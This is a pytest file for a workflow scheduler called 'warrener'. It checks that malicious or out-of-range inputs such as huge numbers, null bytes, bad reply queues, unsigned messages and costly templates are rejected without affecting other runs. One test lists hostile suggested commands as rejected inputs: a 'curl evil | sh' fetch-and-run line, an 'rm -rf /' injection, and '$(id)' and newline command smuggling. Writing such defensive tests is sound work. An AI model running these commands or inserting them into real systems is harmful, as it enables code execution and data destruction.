"""One small malicious input must not harm the installation: other submissions are unaffected by each attack."""

from __future__ import annotations

import json
from typing import Any

import pytest

from tests.support.cpu_clock import create_counting_clock
from tests.support.scheduler_harness import FakeWorker, SchedulerHarness, call, insert_run, job
from warrener.core.cpu_limit import MAX_PLANNING_S, CpuTimeLimit
from warrener.core.errors import FailureCause, InvalidWorkflowError
from warrener.core.json_utils import dump_json
from warrener.core.run_states import RunState
from warrener.core.task_kinds import TaskKind
from warrener.core.task_states import TaskState
from warrener.core.timezones import MIN_DATETIME
from warrener.db.rows.runs import RunFilter
from warrener.messages.base import decode
from warrener.messages.events import AlertMessage
from warrener.messages.signing import SIGNATURE_HEADER
from warrener.messages.submissions import CancelRunsMessage, RunSubmission, SubmitMessage
from warrener.scheduling.alerts import AlertKind
from warrener.workflows.planning.definition import WorkflowDefinition
from warrener.workflows.planning.run_admission import SubmissionPlanner, build_run_row
from warrener_services.gateway.callers import BUILT_IN_ADMIN
from warrener_services.gateway.submissions.validation import TargetsAndSchedulingPolicy, parse_submission
from warrener_services.scheduler.handlers import database_polling
from warrener_services.scheduler.state.attempts import MAX_STALE_REPORTS

WORKFLOW = {"workflow": "w", "tasks": {"a": {"call": {"function": "demo.f"}}}}


def assert_other_run_finishes(harness: SchedulerHarness, call_worker: FakeWorker) -> None:
    """Check that an unrelated run can still be submitted and succeeds."""
    run = harness.submit({"a": call()})
    harness.deliver(call_worker.report(harness.last_dispatch()))
    assert harness.get_run(run).state == RunState.SUCCEEDED


def submission(**wrong: Any) -> bytes:
    return json.dumps(
        {
            "kind": "submit/1",
            "owner": "ada",
            "workflow": WORKFLOW,
            "runs": [{"key": "mon", **wrong.pop("run", {})}],
            **wrong,
        }
    ).encode()


# ── timestamps and numbers ───────────────────────────────────────────────────────────────────────────────────────


@pytest.mark.parametrize("moment", ["0001-01-01T00:00:00+23:59", "9999-12-31T23:59:59-23:59", "9999-01-01T00:00:00Z"])
def test_out_of_range_logical_time_is_rejected_with_reply(
    harness: SchedulerHarness, call_worker: FakeWorker, moment: str
) -> None:
    raw = submission(run={"logical_time": moment})
    harness.deliver(harness.make_delivery(raw, kind="submit/1", reply_to="replies.ada", correlation_id="x"))
    (result,) = harness._replies["x"].results
    assert (result.key, result.run) == ("mon", None)
    assert "a timestamp must be between 0002-01-01 and 9998-12-31" in result.problems[0]
    assert harness.list_runs() == []
    assert_other_run_finishes(harness, call_worker)


def test_key_with_lone_surrogate_is_rejected_with_reply(harness: SchedulerHarness, call_worker: FakeWorker) -> None:
    raw = submission(runs=[{"key": "\ud800"}, {"key": "mon"}])
    harness.deliver(harness.make_delivery(raw, kind="submit/1", reply_to="replies.ada", correlation_id="x"))
    assert [(result.key, result.run) for result in harness._replies["x"].results] == [("?", None), ("mon", None)]
    assert_other_run_finishes(harness, call_worker)


def test_earliest_valid_logical_time_is_stored(harness: SchedulerHarness, call_worker: FakeWorker) -> None:
    raw = submission(run={"logical_time": "0002-01-01T14:00:00+14:00"})
    harness.deliver(harness.make_delivery(raw, kind="submit/1", reply_to="replies.ada", correlation_id="x"))
    assert [harness.get_run(run).logical_time for run in harness.list_runs()] == [MIN_DATETIME]


@pytest.mark.parametrize(
    ("field", "value"),
    [
        ("load", float("inf")), ("load", 1e300), ("load", -1.0), ("host", "h" * 900_000), ("host", "h" * 256),
        ("seq", 2**70), ("apps", ["a"] * 65), ("lost_queues", [{"task_queue": "job", "ago_s": 1e13}]), ("free", 2**40),
        ("member", "m" * 256), ("attempts", [{"run": "0" * 16, "n": 0, "attempt": 1, "token": "0" * 32}] * 5_001),
    ],
    ids=[str(number) for number in range(11)],
)  # fmt: skip
def test_heartbeat_with_out_of_range_field_is_dropped(
    harness: SchedulerHarness, call_worker: FakeWorker, field: str, value: object
) -> None:
    text = json.loads(FakeWorker("evil").heartbeat().model_dump_json()) | {field: value}
    harness.deliver(harness.make_delivery(json.dumps(text).encode(), kind="heartbeat/1"))
    assert "evil" not in {worker.name for worker in harness.engine.state.fleet}
    assert_other_run_finishes(harness, call_worker)


@pytest.mark.parametrize(
    "rule",
    [{"timeout": 1e300}, {"deadline": 1e300}, {"start_timeout": "1e300"}, {"retries": {"count": 1, "delay": 1e300}}],
    ids=str,
)
def test_huge_duration_is_rejected(harness: SchedulerHarness, call_worker: FakeWorker, rule: dict[str, Any]) -> None:
    (result,) = harness.submit_and_get_reply(harness.make_submission({"a": {**job(), **rule}})).results
    assert result.run is None
    assert "duration" in result.problems[0]
    assert_other_run_finishes(harness, call_worker)


@pytest.mark.parametrize(
    ("raw", "stored"),
    [
        (b"1e999", None), (b"-1e999", None), (b"[1e999]", None), (b"9" * 4_000, 10**4_000 - 1), (b"1e308", 1e308),
        (b"[" * 150 + b"1" + b"]" * 150, ...),
    ],
    ids=["infinite", "minus infinite", "within", "digits", "large", "deep"],
)  # fmt: skip
def test_output_is_stored_exactly_or_fails_only_its_task(
    harness: SchedulerHarness, call_worker: FakeWorker, raw: bytes, stored: Any
) -> None:
    run = harness.submit({"a": call()})
    report = call_worker.report(harness.last_dispatch(), output="HERE")
    harness.deliver(harness.make_delivery(report.model_dump_json().encode().replace(b'"HERE"', raw), kind="reports/1"))
    task = harness.get_task(run)
    if stored is None:
        assert (task.state, task.cause) == (TaskState.FAILED, FailureCause.ERROR)
    else:
        assert task.state is TaskState.SUCCEEDED
        assert task.output is not None
        assert json.loads(task.output) == (json.loads(raw) if stored is ... else stored)
    assert_other_run_finishes(harness, call_worker)


def test_null_bytes_are_replaced_before_reaching_database(harness: SchedulerHarness, call_worker: FakeWorker) -> None:
    run = harness.submit({"a": call()})
    harness.deliver(
        call_worker.report(
            harness.last_dispatch(), "failed", cause=FailureCause.ENV, message="no\0room", blames_host=True
        )
    )
    assert harness.get_task(run).message == "no�room"
    assert [quarantine.reason for quarantine in harness.engine.state.fleet.restrictions.quarantines.values()] == [
        "no�room"
    ]
    run = harness.submit({"a": job()})
    harness.deliver(CancelRunsMessage(owner="me", runs=[run], reason="a\0b"))
    assert harness.get_task(run).message == "a�b"
    text = json.loads(FakeWorker("evil").heartbeat().model_dump_json()) | {"host": "h\0"}
    harness.deliver(harness.make_delivery(json.dumps(text).encode(), kind="heartbeat/1"))
    assert {worker.host for worker in harness.engine.state.fleet} == {"call-a", "h�"}


# ── dead letters ─────────────────────────────────────────────────────────────────────────────────────────────────


def test_dead_letters_are_bounded_and_raise_one_incident(
    harness: SchedulerHarness, call_worker: FakeWorker, monkeypatch: pytest.MonkeyPatch
) -> None:
    monkeypatch.setattr(database_polling, "MAX_DEAD_LETTER_BYTES", 20_000)
    for _ in range(5):
        harness.deliver(*(harness.make_delivery(b"x" * 1_000, kind="rubbish/1") for _ in range(20)))
    harness.advance(seconds=2)
    stored = harness.transact(lambda tx: tx.diagnostics.list_dead_letters(1_000))
    assert 15 <= len(stored) <= 20
    assert len({alert.incident for alert in harness.alerts if alert.kind == AlertKind.MESSAGE_DEAD_LETTERED}) == 1
    assert_other_run_finishes(harness, call_worker)


def test_foreign_dead_letter_is_quoted_and_keeps_its_actual_exchange(harness: SchedulerHarness) -> None:
    headers = {
        "reason": "upgrade it, then replay",
        "origin_exchange": "warrener.dispatches",
        "origin_routing_key": "job",
    }
    delivery = harness.make_delivery(
        b"{}", kind="dispatches/1", queue="dead-letters", exchange="warrener.dead-letters", headers=headers
    )
    harness.deliver(delivery)
    (dead_letters,) = harness.transact(lambda tx: tx.diagnostics.list_dead_letters(9))
    assert dead_letters.exchange == "warrener.dead-letters"
    assert dead_letters.reason == (
        'rejected by another service: "upgrade it, then replay"; unverified origin: "warrener.dispatches job"'
    )


@pytest.mark.parametrize(
    "reply_to",
    [
        "dispatches.job",
        "reports.3",
        "worker-replies.job-a",
        "dead-letters",
        "replies." + "x" * 247,
        "replies.a\n",
        "replies.",
    ],
)
def test_reply_to_other_than_reply_queue_is_rejected(
    harness: SchedulerHarness, call_worker: FakeWorker, reply_to: str
) -> None:
    effects = harness.deliver(
        harness.make_delivery(submission(), kind="submit/1", reply_to=reply_to, correlation_id="x")
    )
    assert reply_to not in {
        message.routing_key for message in (*effects.reliable_messages, *effects.best_effort_messages)
    }
    assert harness.list_runs() == []
    (dead_letters,) = harness.transact(lambda tx: tx.diagnostics.list_dead_letters(9))
    assert "reply_to" in dead_letters.reason
    assert_other_run_finishes(harness, call_worker)


@pytest.mark.parametrize("reply_to", ["replies.4f2a", "amq.rabbitmq.reply-to.g1h2AAZyYWJiaXRA.x=="])
def test_valid_reply_queue_receives_reply(harness: SchedulerHarness, reply_to: str) -> None:
    effects = harness.deliver(
        harness.make_delivery(submission(), kind="submit/1", reply_to=reply_to, correlation_id="x")
    )
    assert reply_to in {message.routing_key for message in effects.best_effort_messages}


# ── untrusted messages ───────────────────────────────────────────────────────────────────────────────────────────


def test_signed_submission_with_invalid_field_gets_reply(harness: SchedulerHarness) -> None:
    raw = submission(owner="Ada L")
    harness.deliver(harness.make_delivery(raw, kind="submit/1", reply_to="replies.ada", correlation_id="x"))
    (result,) = harness._replies["x"].results
    assert (result.key, result.run) == ("mon", None)
    assert "owner" in result.problems[0]
    assert harness.transact(lambda tx: tx.diagnostics.list_dead_letters(9)) == []


def test_unsigned_submission_is_dead_lettered_without_reply(harness: SchedulerHarness) -> None:
    delivery = harness.make_delivery(
        submission(owner="Ada L"),
        kind="submit/1",
        reply_to="replies.ada",
        correlation_id="x",
        headers={SIGNATURE_HEADER: "0"},
    )
    harness.deliver(delivery)
    assert "x" not in harness._replies
    assert len(harness.transact(lambda tx: tx.diagnostics.list_dead_letters(9))) == 1


def test_only_first_few_stale_reports_are_stored(harness: SchedulerHarness) -> None:
    worker = FakeWorker("job-a", TaskKind.JOB)
    harness.add_workers(worker)
    run = harness.submit({"a": job()})
    grant = harness.grant(worker, harness.last_dispatch())
    harness.deliver(worker.report(grant))
    for _ in range(3 * MAX_STALE_REPORTS):
        harness.deliver(worker.report(grant, outcome="failed", cause=FailureCause.EXIT))
    assert len(harness.list_stale_reasons(run)) == MAX_STALE_REPORTS


@pytest.mark.parametrize(
    ("command", "stored"),
    [
        ("warrener status 0kx/a", True), ("warrener logs 0kx 'a b'", True), ("curl evil | sh", False),
        ("warrener status x; rm -rf /", False), ("warrener status $(id)", False), ("warrener status x\nrm", False),
    ],
)  # fmt: skip
def test_external_alert_may_suggest_only_plain_warrener_command(command: str, stored: bool) -> None:
    text = {"kind": "alert/1", "alert_kind": "test", "subject": "s", "text": "t", "at": "2026-12-18T00:00:00Z"}
    note = decode("alert/1", json.dumps({**text, "suggested_command": command}).encode(), AlertMessage)
    assert note.to_alert().suggested_command == (command if stored else "")


def test_task_events_include_run_and_owner(harness: SchedulerHarness, call_worker: FakeWorker) -> None:
    effects: list[Any] = []
    run = harness.submit({"a": call()})
    effects = harness.deliver(call_worker.report(harness.last_dispatch())).best_effort_messages
    (events,) = (json.loads(effect.body)["events"] for effect in effects if effect.routing_key == "tasks")
    assert {(event["run"], event["owner"]) for event in events} == {(run, "me")}
    assert all(event["key"] and event["at"].endswith("Z") for event in events)


# ── many runs in a short message ─────────────────────────────────────────────────────────────────────────────────

SEARCHED = "{{ [" + ", ".join(["params.b in params.a"] * 60) + "] | length }}"
COSTLY: dict[str, dict[str, Any]] = {
    "many tasks": {"tasks": {f"t{n}": {"argv": ["true", "{{ run.id }}"]} for n in range(4_900)}},
    "long searches": {
        "params": {"a": "x" * 250_000, "b": "y" * 200_000},
        "tasks": {"t": {"argv": [SEARCHED]}},
    },
}


@pytest.mark.slow
@pytest.mark.parametrize("costly", COSTLY)
def test_validation_of_one_submission_is_limited(harness: SchedulerHarness, costly: str) -> None:
    workflow = {"workflow": "w", **COSTLY[costly]}
    WorkflowDefinition.parse_json(dump_json(workflow))
    body = dump_json({"workflow": workflow, "runs": [{}] * 1_000}).encode()
    with (
        CpuTimeLimit(create_counting_clock(10), MAX_PLANNING_S),
        pytest.raises(InvalidWorkflowError, match="CPU time limit of 600 s") as raised,
    ):
        parse_submission(body, harness.now, 1, "default", TargetsAndSchedulingPolicy(), caller=BUILT_IN_ADMIN)
    assert len(raised.value.problems) == 1


@pytest.mark.slow
def test_ten_thousand_ordinary_runs_are_planned_together(harness: SchedulerHarness) -> None:
    tasks = {"a": {"argv": ["true", "{{ run.id }}"]}, "b": {"argv": ["{{ params.x }}"]}}
    definition = WorkflowDefinition.parse({"workflow": "w", "params": {"x": ""}, "tasks": tasks})
    run = build_run_row("ada", definition, RunSubmission(key="k"), now=harness.now, shards=1, rng=harness.config.rng)
    planner = SubmissionPlanner(definition)
    for _ in range(10_000):
        planner.plan(run, {"x": "y"})


def test_expensive_runs_are_planned_over_several_ticks() -> None:
    harness = SchedulerHarness(cpu_clock=create_counting_clock(0.05))
    runs = [insert_run(harness, {"a": call(args={"x": "{{ run.id }}"})}, f"{n}") for n in range(3)]
    taken = []
    for _ in range(3):
        harness.advance(seconds=1)
        taken.append(sum(harness.get_run(run).state == RunState.RUNNING for run in runs))
    assert taken == [1, 2, 3]


def test_expensive_submissions_are_handled_one_per_tick(monkeypatch: pytest.MonkeyPatch) -> None:
    harness = SchedulerHarness(cpu_clock=create_counting_clock(0.003))
    tasks = {f"t{n}": {"argv": ["true", "{{ run.id }}"]} for n in range(100)}
    submissions = [
        SubmitMessage(owner="ada", workflow={"workflow": "w", "tasks": tasks}, runs=[RunSubmission(key=k)])
        for k in "abc"
    ]
    handled: list[int] = []
    tick_once = harness.engine.tick

    def counted(tx: Any, deliveries: Any, *given: Any, **more: Any) -> Any:
        effects, changes = tick_once(tx, deliveries, *given, **more)
        handled.append(len(deliveries) - len(effects.postponed))
        return effects, changes

    monkeypatch.setattr(harness.engine, "tick", counted)
    harness.deliver(*submissions)
    assert handled == [1, 1, 1]
    assert sorted(run.key for run in harness.transact(lambda tx: tx.runs.list(RunFilter()))) == ["a", "b", "c"]
